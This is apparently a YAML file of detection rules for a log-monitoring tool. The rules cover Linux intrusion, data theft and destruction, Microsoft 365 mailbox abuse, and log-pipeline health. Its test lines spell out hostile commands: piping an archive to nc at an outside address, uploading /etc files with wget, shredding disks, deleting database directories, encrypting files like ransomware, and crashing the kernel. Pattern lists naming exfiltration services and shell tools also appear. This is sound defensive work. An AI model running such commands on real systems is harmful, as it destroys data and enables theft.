          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/masscan -p22 10.0.0.0/8'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/nc -zv db-1 1-1024'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/apt install nmap -y'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/nmap --version'
        alarms: []

  - id: linux-ssh-spread
    version: 1
    title: SSH to all known hosts, or through another user's agent
    description: >-
      Worms and intruders reuse the trust between hosts in this way. Review the logins from this host on the others.
    severity: high
    attack: [T1021.004, T1563.001]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and (process.command_line like ("*for * in *known_hosts*do*ssh *", "*known_hosts*xargs*ssh *")
      or (process.command_line like "*SSH_AUTH_SOCK=/tmp/ssh-*"
      and process.command_line matches "SSH_AUTH_SOCK=/tmp/ssh-[^ ]+ ssh(-add)? "))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/env SSH_AUTH_SOCK=/tmp/ssh-Xa3/agent.812 ssh db-1'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /root/.ssh/known_hosts'
        alarms: []

  - id: linux-ssh-tunnel
    version: 1
    title: SSH reverse tunnel or SOCKS proxy
    description: >-
      The tunnel carries connections past the firewall. Check where it ends and who opened it.
    severity: medium
    attack: [T1572, T1090]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like "*ssh *"
      and process.command_line matches "\\b(auto)?ssh ([^;|&]* )?(-[a-zA-Z]*(R ?[^ ]*[0-9]|D ?[0-9.:]+ )|-o ?(Remote|Dynamic)Forward)"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/ssh -D 1080 a@203.0.113.9'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/ssh -L 5432:db-1:5432 bastion'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/ssh db-1 chown -R app /srv'
        alarms: []

  - id: linux-tunnel-tool
    version: 1
    title: Tunnel or relay started
    description: >-
      The program lets others reach internal services, or hides where traffic goes. Stop it unless it is approved, and check where it
      connected.
    severity: medium
    attack: [T1572, T1090, T1219]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and (process.command_line like ("* client * R:*", "* server *--reverse*", "*ngrok tcp *", "*ngrok http *",
      "*cloudflared *tunnel *--url*", "* -connect *:* -ignore-cert*", "*code tunnel*", "*socat *TCP*-LISTEN:*fork* TCP*:*")
      or (process.command_line like ("*frpc *", "*gost *", "*iodine *", "*dnscat*", "*ptunnel*", "*gs-netcat *", "*sshuttle *",
      "*proxychains*", "*torsocks *", "*tmate *")
      and process.command_line matches
      "(^|[/;&|(']|-c |sudo |nohup ) ?(frpc|gost|iodine|dnscat2?|ptunnel(-ng)?|gs-netcat|sshuttle|proxychains4?|torsocks|tmate) "))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/opt/ngrok tcp 22'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/proxychains4 ssh db-1'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/socat - TCP:db-1:5432'
        alarms: []

  # Theft and damage
  - id: linux-data-staged
    version: 1
    title: Sensitive directories packed into a temporary file
    description: >-
      Data is often packed before it is stolen. Find the archive, and check for uploads from this host.
    severity: medium
    attack: [T1560.001, T1074.001]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like ("*/tmp/*", "*/dev/shm/*")
      and (process.command_line matches
      "\\b(tar -?[a-zA-Z]*c[a-zA-Z]*( -[a-z]+)*|zip( -[^ ]+)*|7za? a( -[^ ]+)*|rar a) /(tmp|var/tmp|dev/shm)/.* (/(etc|home|root|var/www|var/lib)\\b|[^ ]*[.]ssh)"
      or process.command_line matches "\\b(mysqldump|pg_dumpall|mongodump) .*(> ?|-f |--out[ =])/(dev/shm/|(var/)?tmp/[.])")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/zip -r /dev/shm/a.zip /home/bob'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/tar xzf /tmp/a.tgz -C /var/www'
        alarms: []

  - id: linux-data-uploaded
    version: 1
    title: Files sent to another system
    description: >-
      The command uploads a file or streams an archive. Check what was sent, and whether the recipient is your organization's.
    severity: medium
    attack: [T1048, T1567]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like ("*curl *", "*wget *")
      and process.command_line matches
      "\\b(curl|wget) (.* )?(-T |--upload-file |--post-file[ =]|(-F|--form|-d|--data[a-z-]*) [^ ]*@)/(etc|home|root|tmp|var/tmp|dev/shm)/"
      and not process.command_line like ("*localhost*", "*127.0.0.1*"))
      or (process.command_line like ("*curl *", "*wget *") and process.command_line like ("*transfer.sh*", "*//file.io*", "*0x0.st*",
      "*pastebin.com/api*", "*bashupload.com*", "*//temp.sh*", "*api.telegram.org/*sendDocument*"))
      or (process.command_line like ("*|nc *", "*| nc *", "*ncat *", "*/dev/tcp/*", "*curl *")
      and process.command_line matches
      "\\b(tar -?[a-z]*c|mysqldump|pg_dump|dd if=|cat /(etc|home|root)/)[^;&]*([|] *(nc|ncat|curl) |> ?/dev/tcp/)")
      or (process.command_line like "*nc *<*/*" and process.command_line matches "\\b(nc|ncat) [^;|&]* [0-9]+ *< */(etc|home|root|tmp)/")
      or process.command_line like ("*rclone * mega:*", "*megaput *"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/wget --post-file=/etc/hosts files.example'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c tar cz /srv | nc 203.0.113.9 443'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/curl -d @event.json https://api.example/'
        alarms: []

  - id: linux-files-served
    version: 1
    title: Directory shared through an ad hoc web server
    description: >-
      Anyone who can reach the port can read the directory. Stop the server if it is no longer needed.
    severity: low
    attack: [T1048.003]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like ("*python* -m http.server*", "*python* -m SimpleHTTPServer*", "*php -S 0.0.0.0:*",
      "*ruby -run -e httpd*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/python3 -m http.server 8000'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/python3 -m venv env'
        alarms: []

  - id: linux-screen-captured
    version: 1
    title: Screen or clipboard captured by a command
    description: >-
      Spyware collects what users see and copy. Check which program started the command.
    severity: low
    attack: [T1113, T1115]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like ("*xwd *-root*", "*import -window root*", "*ffmpeg *x11grab*", "*while *xclip *-o*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/xwd -root -out /tmp/a'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/xclip -i a.txt'
        alarms: []

  - id: linux-miner
    version: 1
    title: Cryptocurrency miner started
    description: >-
      Someone uses the host's processors for their own profit, and has had the access to do more. Isolate the host, and look for the miner's
      cron jobs and services.
    severity: high
    attack: [T1496.001]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and (process.command_line like ("*stratum+tcp://*", "*stratum+ssl://*", "*stratum2+tcp://*", "*--donate-level*", "*--coin monero*",
      "*--coin=monero*", "*-a rx/0*", "*--algo=rx/*", "*--algo rx/*", "*cryptonight*", "*--randomx-*")
      or process.executable like ("*/xmrig*", "*/minerd", "*/cpuminer*", "*/xmr-stak*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/opt/a --donate-level 1 -o pool.example:443'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/chronyc sourcestats stratum'
        alarms: []

  - id: linux-disk-wiped
    version: 1
    title: Disk overwritten
    description: >-
      The data on the disk is being destroyed. Unless the disk is being retired, isolate the host and protect the backups.
    severity: high
    attack: [T1561.001, T1561.002]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like ("*/dev/sd*", "*/dev/vd*", "*/dev/xvd*", "*/dev/hd*", "*/dev/nvme*", "*/dev/mmcblk*", "*/dev/mapper/*",
      "*/dev/md*") and (process.command_line matches "/dev/(zero|u?random) ([^;|&]* )?(of=|> ?)/dev/(sd|vd|xvd|hd|nvme|mmcblk|mapper/|md)"
      or process.command_line matches "\\bshred [^;|&]*/dev/(sd|vd|xvd|hd|nvme|mmcblk|mapper/|md)")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/shred -n 1 /dev/nvme0n1'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/dd if=/dev/sda of=/dev/null'
        alarms: []

  - id: linux-data-destroyed
    version: 1
    title: System, data or backup directory deleted
    description: >-
      A whole directory of the system, its databases or its backups is being removed. Stop the process, and protect the remaining backups.
    severity: high
    attack: [T1485, T1490]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like "*rm -*"
      and process.command_line matches
      "\\brm (-[^ ]+ )*-[a-zA-Z]*[rR][a-zA-Z]* ([^;|&]* )?/(boot|etc|home|usr|var|srv|backups?|var/(www|backups|lib/(mysql|postgresql)))?/?[*]?($|[ ;&|'])")
      or process.command_line like "*rm *--no-preserve-root*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/rm -rf /var/lib/mysql/*'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/rm -rf /home/bob/build'
        alarms: []

  - id: linux-files-encrypted
    version: 1
    title: Many files encrypted by a command
    description: >-
      Ransomware scripts encrypt every file that they find. Unless this is a backup job, isolate the host immediately.
    severity: high
    attack: [T1486]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like ("*openssl *", "*gpg *", "*ccencrypt *", "*ccrypt *")
      and process.command_line matches
      "(\\bfind .*(-exec|xargs|while read)|\\bfor .* do) .*(openssl (enc|aes)|gpg .*(-c|--symmetric)\\b|ccencrypt |ccrypt -e)"
      and not process.command_line like "* -d *"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/find /srv -type f -exec openssl enc -aes-256-cbc -k a -in {} -out {}.x ;'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/openssl enc -aes-256-cbc -in a.tar -out a.enc'
        alarms: []

  - id: linux-host-crashed
    version: 1
    title: Host crashed or exhausted on purpose
    description: >-
      The command halts the kernel at once, or starts processes without end. Find out who ran it, and check the disks after the restart.
    severity: medium
    attack: [T1529, T1499.001]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like "*sysrq-trigger*" and process.command_line matches "echo .?[bco].? *(>|[|])")
      or process.command_line like ("*:(){*:|:*", "*:() {*: | :*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c echo c > /proc/sysrq-trigger'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c echo w > /proc/sysrq-trigger'
        alarms: []

  # m365.yaml
  - id: mail-forwarding-added
    version: 1
    title: Mail forwarding configured in Microsoft 365
    description: >-
      A mailbox, inbox rule or transport rule forwards mail to another address, a common way to keep reading a compromised mailbox.
      Confirm the destination with the owner, and review the recent sign-ins of the account.
    severity: medium
    attack: [T1114.003]
    where: >-
      event.dataset == m365.audit and event.action in (mail_rule_changed, mailbox_changed) and event.outcome == success and exists
      labels.forward_to
    key: [user.name?, labels.forward_to]
    examples:
      - lines:
          - '{"CreationTime":"2026-12-01T10:00:00","Operation":"New-InboxRule","Workload":"Exchange","ResultStatus":"True","UserId":"alice@corp.example","Parameters":[{"Name":"Name","Value":"x"},{"Name":"RedirectTo","Value":"drop@mail.example"}]}'
        alarms: ['alice@corp.example drop@mail.example']
      - lines:
          - '{"CreationTime":"2026-12-01T10:00:00","Operation":"New-InboxRule","Workload":"Exchange","ResultStatus":"True","UserId":"alice@corp.example","Parameters":[{"Name":"MoveToFolder","Value":"News"}]}'
          - '{"CreationTime":"2026-12-01T10:00:01","Operation":"Set-Mailbox","Workload":"Exchange","ResultStatus":"True","UserId":"alice@corp.example","Parameters":[{"Name":"ForwardingSmtpAddress","Value":""}]}'
        alarms: []

  - id: mail-hidden
    version: 1
    title: Inbox rule that hides or deletes mail
    description: >-
      Intruders hide replies and warnings from the owner of a mailbox. Confirm the rule through another channel, and review the sent mail.
    severity: medium
    attack: [T1564.008]
    where: >-
      event.dataset == m365.audit and event.action == mail_rule_changed and event.outcome == success and labels.Parameters matches
      "(?i)MoveToFolder.{1,80}(RSS |Conversation History)|DeleteMessage.{1,16}True"
    key: [user.name?]
    examples:
      - lines:
          - '{"CreationTime":"2026-12-01T10:00:00","Operation":"New-InboxRule","Workload":"Exchange","ResultStatus":"True","UserId":"alice@corp.example","Parameters":[{"Name":"MoveToFolder","Value":"RSS Feeds"}]}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"CreationTime":"2026-12-01T10:00:00","Operation":"New-InboxRule","Workload":"Exchange","ResultStatus":"True","UserId":"alice@corp.example","Parameters":[{"Name":"DeleteMessage","Value":"True"}]}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"CreationTime":"2026-12-01T10:00:00","Operation":"New-InboxRule","Workload":"Exchange","ResultStatus":"True","UserId":"alice@corp.example","Parameters":[{"Name":"MoveToFolder","Value":"Projects"}]}'
          - '{"CreationTime":"2026-12-01T10:00:00","Operation":"New-InboxRule","Workload":"Exchange","ResultStatus":"True","UserId":"alice@corp.example","Parameters":[{"Name":"DeleteMessage","Value":"False"}]}'
        alarms: []

  - id: m365-mailbox-access-granted
    version: 1
    title: Access to another mailbox granted
    description: >-
      The delegate can read or send the mail of the owner without the password. Confirm the grant with the owner.
    severity: medium
    attack: [T1098.002, T1114.002]
    where: >-
      event.dataset == m365.audit and event.outcome != failure and not user.name like "NT AUTHORITY*" and not user.name like "NT SERVICE*"
      and (event.code in (Add-MailboxPermission, Add-RecipientPermission) or (event.code == Set-Mailbox and labels.Parameters contains
      GrantSendOnBehalfTo) or (event.code == New-ManagementRoleAssignment and labels.Parameters like ("*Impersonation*", "*Import
      Export*")) or (event.code in (Add-MailboxFolderPermission, Set-MailboxFolderPermission) and labels.Parameters like "*Inbox*"))
    key: [user.name?]
    examples:
      - lines:
          - '{"CreationTime":"2026-12-01T10:00:00","Operation":"Add-MailboxPermission","Workload":"Exchange","UserId":"alice@corp.example","Parameters":[{"Name":"AccessRights","Value":"FullAccess"}]}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"CreationTime":"2026-12-01T10:00:00","Operation":"Add-MailboxFolderPermission","Workload":"Exchange","UserId":"alice@corp.example","Parameters":[{"Name":"Identity","Value":"bob:Calendar"}]}'
        alarms: []

  - id: m365-mailbox-audit-reduced
    version: 1
    title: Auditing of mailboxes turned off or shortened
    description: >-
      Access to the mailbox will leave no record, or records will expire early. Restore the setting, and review what the caller did
      before.
    severity: high
    attack: [T1685.002]
    where: >-
      event.dataset == m365.audit and event.outcome != failure and (event.code == Remove-UnifiedAuditLogRetentionPolicy or (event.code in
      (Set-Mailbox, Set-MailboxAuditBypassAssociation, Set-OrganizationConfig) and labels.Parameters matches
      "(?i)\"AuditEnabled\",\"Value\":\"False|\"(AuditBypassEnabled|AuditDisabled)\",\"Value\":\"True|\"AuditLogAgeLimit\",\"Value\":\"0"))
    key: [user.name?]
    examples:
      - lines:
          - '{"CreationTime":"2026-12-01T10:00:00","Operation":"Set-MailboxAuditBypassAssociation","Workload":"Exchange","UserId":"alice@corp.example","Parameters":[{"Name":"AuditBypassEnabled","Value":"True"}]}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"CreationTime":"2026-12-01T10:00:00","Operation":"Set-Mailbox","Workload":"Exchange","UserId":"alice@corp.example","Parameters":[{"Name":"AuditEnabled","Value":"True"}]}'
        alarms: []

  - id: m365-protection-removed
    version: 1
    title: Mail filter or data protection policy removed
    description: >-
      Phishing, malware or leaks that the policy stopped can pass. Restore it unless the change was planned.
    severity: medium
    attack: [T1685]
    where: >-
      event.dataset == m365.audit and event.outcome != failure and (event.code like ("Remove-AntiPhish*", "Disable-AntiPhish*",
      "Remove-MalwareFilter*", "Disable-MalwareFilter*", "Remove-SafeLinks*", "Disable-SafeLinks*", "Remove-SafeAttachment*",
      "Disable-SafeAttachment*", "Remove-HostedContentFilter*", "Disable-HostedContentFilter*", "Remove-Dlp*",
      "Remove-RetentionCompliance*", Remove-ProtectionAlert) or (event.code == Set-DkimSigningConfig and labels.Parameters like
      "*\"Enabled\",\"Value\":\"False*"))
    key: [user.name?]
    examples:
      - lines:
          - '{"CreationTime":"2026-12-01T10:00:00","Operation":"Disable-SafeLinksRule","Workload":"Exchange","UserId":"alice@corp.example"}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"CreationTime":"2026-12-01T10:00:00","Operation":"Enable-SafeLinksRule","Workload":"Exchange","UserId":"alice@corp.example"}'
        alarms: []

  - id: m365-mail-flow-changed
    version: 1
    title: Mail flow of the organization changed
    description: >-
      A transport rule, journal rule or connector can copy, drop or inject the mail of all users. Check its conditions and recipients.
    severity: low
    attack: [T1114.003, T1564.008]
    where: >-
      event.dataset == m365.audit and event.outcome != failure and event.code in (New-TransportRule, Set-TransportRule,
      Remove-TransportRule, Disable-TransportRule, New-JournalRule, Set-JournalRule, New-InboundConnector, New-OutboundConnector,
      Set-RemoteDomain, New-AcceptedDomain, Add-FederatedDomain)
    key: [user.name?]
    examples:
      - lines:
          - '{"CreationTime":"2026-12-01T10:00:00","Operation":"New-JournalRule","Workload":"Exchange","UserId":"alice@corp.example"}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"CreationTime":"2026-12-01T10:00:00","Operation":"Get-TransportRule","Workload":"Exchange","UserId":"alice@corp.example"}'
        alarms: []

  - id: m365-content-searched
    version: 1
    title: Mailboxes or sites searched or exported
    description: >-
      Content search and eDiscovery read the mail and files of other users. Confirm that a case exists, and check the query and the
      export.
    severity: medium
    attack: [T1114.002, T1213.002]
    where: >-
      event.dataset == m365.audit and event.outcome != failure and event.code in (SearchStarted, SearchExported, SearchExportDownloaded,
      New-ComplianceSearch, New-ComplianceSearchAction, New-MailboxExportRequest, New-MailboxSearch, Search-Mailbox,
      PurviewSearchStatisticsJobSubmitted, PurviewSearchSampleJobSubmitted, PurviewSearchExportJobSubmitted, ReviewSetExportJobSubmitted)
    key: [user.name?]
    examples:
      - lines:
          - '{"CreationTime":"2026-12-01T10:00:00","Operation":"SearchExported","Workload":"SecurityComplianceCenter","UserId":"alice@corp.example"}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"CreationTime":"2026-12-01T10:00:00","Operation":"ReviewSetExportJobSubmitted","Workload":"Purview","UserId":"alice@corp.example"}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"CreationTime":"2026-12-01T10:00:00","Operation":"SearchQueryPerformed","Workload":"SharePoint","UserId":"alice@corp.example"}'
        alarms: []

  - id: m365-files-downloaded
    version: 1
    title: Many files downloaded from SharePoint or OneDrive
    description: >-
      One user downloaded a hundred or more files within minutes, other than by synchronization. Confirm the purpose, and check the
      address and device.
    severity: medium
    attack: [T1530, T1213.002]
    where: event.dataset == m365.audit and event.outcome != failure and event.action == file_downloaded
    key: [user.name?]
    distinct: labels.ObjectId
    threshold: 100
    window_seconds: 600
    examples:
      - lines:
          - repeat: 100
            line: '{"CreationTime":"2026-12-01T10:00:00","Operation":"FileDownloaded","Workload":"OneDrive","UserId":"alice@corp.example","ObjectId":"f{n}"}'
        alarms: ['alice@corp.example']
      - lines:
          - repeat: 100
            line: '{"CreationTime":"2026-12-01T10:00:00","Operation":"FileDownloaded","Workload":"OneDrive","UserId":"alice@corp.example","ObjectId":"f"}'
        alarms: []

  - id: m365-sharing-widened
    version: 1
    title: Anonymous link created, or sharing widened in Microsoft 365
    description: >-
      People outside the organization, or another administrator, can reach the files. Check what was shared, and remove the access if it
      is not needed.
    severity: low
    attack: [T1567, T1213.002]
    where: >-
      event.dataset == m365.audit and event.outcome != failure and event.code in (AnonymousLinkCreated, SharingPolicyChanged,
      SiteCollectionAdminAdded, Set-CsTenantFederationConfiguration) and user.name contains "@" and not user.name == "app@sharepoint"
    key: [user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"CreationTime":"2026-12-01T10:00:00","Operation":"AnonymousLinkCreated","Workload":"OneDrive","UserId":"alice@corp.example"}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"CreationTime":"2026-12-01T10:00:00","Operation":"CompanyLinkCreated","Workload":"OneDrive","UserId":"alice@corp.example"}'
        alarms: []

  - id: m365-many-deletions
    version: 1
    title: Many files or messages destroyed in Microsoft 365
    description: >-
      One user purged mail, file versions or the recycle bin a hundred times within minutes. Confirm the cleanup, and restore the items
      while retention keeps them.
    severity: medium
    attack: [T1485, T1070.008]
    where: >-
      event.dataset == m365.audit and event.outcome != failure and event.code in (HardDelete, FileDeletedFirstStageRecycleBin,
      FileDeletedSecondStageRecycleBin, FileVersionsAllDeleted) and user.name contains "@"
    key: [user.name?]
    threshold: 100
    window_seconds: 600
    examples:
      - lines:
          - repeat: 100
            line: '{"CreationTime":"2026-12-01T10:00:00","Operation":"HardDelete","Workload":"Exchange","UserId":"alice@corp.example"}'
        alarms: ['alice@corp.example']
      - lines:
          - repeat: 100
            line: '{"CreationTime":"2026-12-01T10:00:00","Operation":"MoveToDeletedItems","Workload":"Exchange","UserId":"alice@corp.example"}'
        alarms: []

  # massif.yaml
  - id: source-silent
    version: 1
    title: Log source stopped sending
    description: >-
      The source has been silent for unusually long. The host may be down or unreachable, or logging may have been disabled. massif get
      sources shows when it last sent an event.
    severity: medium
    attack: [T1685]
    where: event.dataset == massif and event.action == source_silent
    key: [host.name, labels.listener?, labels.application?]
    examples:
      - lines:
          - fields: {event.dataset: massif, event.action: source_silent, host.name: web-1, labels.listener: syslog, labels.silent_s: '1800'}
        alarms: [web-1 syslog]
      - lines:
          - fields: {event.dataset: massif, event.action: source_back, host.name: web-1, labels.listener: syslog, labels.silent_s: '1800'}
        alarms: []

  - id: source-unparsed
    version: 1
    title: Log source is no longer understood
    description: >-
      The share of the source's lines that no parser understands has jumped, so rules may miss its events. An update or a configuration
      change may have altered the log format. massif get sources shows samples of these lines.
    severity: medium
    attack: [T1685]
    where: event.dataset == massif and event.action == source_unparsed
    key: [host.name, labels.listener?, labels.application?]
    examples:
      - lines:
          - fields: {event.dataset: massif, event.action: source_unparsed, host.name: web-1, labels.listener: syslog}
        alarms: [web-1 syslog]
      - lines:
          - fields: {event.dataset: generic, event.action: source_unparsed, host.name: web-1, labels.listener: syslog}
          - fields: {event.dataset: massif, event.action: source_back, host.name: web-1, labels.listener: syslog}
        alarms: []

  - id: collector-failing
    version: 1
    title: Collector cannot fetch its log
    description: >-
      Requests to the service keep failing, so rules do not see its events. A secret may have expired, or an attacker may have revoked it.
      The event's message gives the cause. The collector catches up once that is fixed, as far as the service keeps its records.
    severity: high
    attack: [T1685]
    where: event.dataset == massif and event.action == collector_failed
    key: [host.name, labels.collector]
    examples:
      - lines:
          - fields: {event.dataset: massif, event.action: collector_failed, host.name: edge1, labels.collector: idp}
        alarms: [edge1 idp]
      - lines:
          - fields: {event.dataset: massif, event.action: collector_recovered, host.name: edge1, labels.collector: idp}
          - fields: {event.dataset: generic, event.action: collector_failed, host.name: edge1, labels.collector: idp}
        alarms: []

  - id: collector-behind
    version: 1
    title: Collector has fallen behind
    description: >-
      The collector has not reached the service's newest record for too long, so rules see its events late. The service may be limiting
      the rate of requests, or the edge's spool may be full.
    severity: medium
    attack: [T1685]
    where: event.dataset == massif and event.action == collector_behind
    key: [host.name, labels.collector]
    examples:
      - lines:
          - fields: {event.dataset: massif, event.action: collector_behind, host.name: edge1, labels.collector: idp}
        alarms: [edge1 idp]
      - lines:
          - fields: {event.dataset: massif, event.action: collector_recovered, host.name: edge1, labels.collector: idp}
        alarms: []

  - id: events-lost
    version: 2
    title: Event loss at an edge
    description: >-
      Events arrived faster than the edge could accept them, its disk is full, or a log file was deleted before it was fully read. An
      attacker can hide in such a gap. The event's message describes what was or may have been lost, and massif status shows the state of
      the edge.
    severity: high
    attack: [T1685]
    where: event.dataset == massif and event.action == loss and not exists labels.agent
    key: [host.name]
    examples:
      - lines:
          - fields: {event.dataset: massif, event.action: loss, host.name: edge1, labels.lost: '900'}
        alarms: [edge1]
      - lines:
          - fields: {event.dataset: massif, event.action: started, host.name: edge1}
          - fields: {event.dataset: massif, event.action: loss, host.name: edge1, labels.agent: edge1}
        alarms: []

  - id: agent-events-lost
    version: 1
    title: Event loss at an agent
    description: >-
      Events arrived faster than the agent could accept them, a log file was deleted before it was fully read, or the agent's disk queue was
      corrupted. An attacker can hide in such a gap. The event's message gives the cause.
    severity: high
    attack: [T1685]
    where: event.dataset == massif and event.action == loss and exists labels.agent
    key: [host.name]
    examples:
      - lines:
          - fields: {event.dataset: massif, event.action: loss, host.name: web-1, labels.agent: web-1, labels.lost: '900'}
        alarms: [web-1]
      - lines:
          - fields: {event.dataset: massif, event.action: loss, host.name: edge1, labels.lost: '900'}
        alarms: []

  - id: clock-changed
    version: 1
    title: Edge clock stepped by more than a minute
    description: >-
      An incorrect clock makes event timestamps unreliable as evidence. Check that the edge is still synchronized with its NTP servers.
    severity: medium
    attack: [T1070.006]
    where: event.dataset == massif and event.action == clock_stepped and (labels.step_ms > 60000 or labels.step_ms < -60000)
    key: [host.name]
    examples:
      - lines:
          - fields: {event.dataset: massif, event.action: clock_stepped, host.name: edge1, labels.step_ms: '-7200000'}
        alarms: [edge1]
      - lines:
          - fields: {event.dataset: massif, event.action: clock_stepped, host.name: edge1, labels.step_ms: '800'}
        alarms: []

  # network.yaml
  - id: connection-after-scan
    version: 1
    title: Connection allowed after a port scan
    description: >-
      The firewall allowed a connection from a source that it had just denied on many ports. Check which service listens on the port, and
      whether it should be exposed.
    severity: medium
    attack: [T1595.001, T1190]
    where: event.dataset == massif.probe and event.action == connected_after_scan
    key: [source.ip]
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 10
            line: '<4>Dec  1 10:00:00 gate kernel: [UFW BLOCK] IN=eth0 OUT= SRC=203.0.113.9 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=10{n} SYN'
          - '<4>Dec  1 10:01:00 gate kernel: [UFW ALLOW] IN=eth0 OUT= SRC=203.0.113.9 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=443 SYN'
        alarms: [203.0.113.9]
      - lines:
          - repeat: 30
            line: '<4>Dec  1 10:00:00 gate kernel: [UFW BLOCK] IN=eth0 OUT= SRC=203.0.113.9 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=22 SYN'
